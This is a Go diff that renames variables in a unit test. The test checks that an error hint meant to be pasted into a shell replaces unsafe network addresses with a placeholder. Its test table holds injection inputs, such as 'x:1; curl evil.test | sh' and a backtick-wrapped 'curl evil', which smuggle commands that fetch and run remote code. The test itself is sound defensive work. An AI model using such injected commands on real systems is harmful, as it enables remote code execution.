@@ -7,16 +7,16 @@ import (
 
 // Operators copy the advice into a shell, so it must not contain untrusted text.
 func TestAdviceSanitizesTheAddress(t *testing.T) {
-	for given, want := range map[string]string{
+	for address, want := range map[string]string{
 		"10.0.0.4:9094":              "admit 10.0.0.4:9094`",
 		"[2001:db8::4]:9094":         "admit [2001:db8::4]:9094`",
 		"x:1; curl evil.test | sh":   "admit IP:PORT`",
 		"[fe80::1%`curl evil`]:9094": "admit IP:PORT`",
 		"":                           "admit IP:PORT`",
 	} {
-		e := &unprovenError{reasonNotAdmitted, given}
-		if next := e.Hint(); !strings.Contains(next, want) {
-			t.Errorf("Hint() for address %q = %q, want it to contain %q", given, next, want)
+		e := &unprovenError{reasonNotAdmitted, address}
+		if hint := e.Hint(); !strings.Contains(hint, want) {
+			t.Errorf("Hint() for address %q = %q, want it to contain %q", address, hint, want)
 		}
 	}
 }
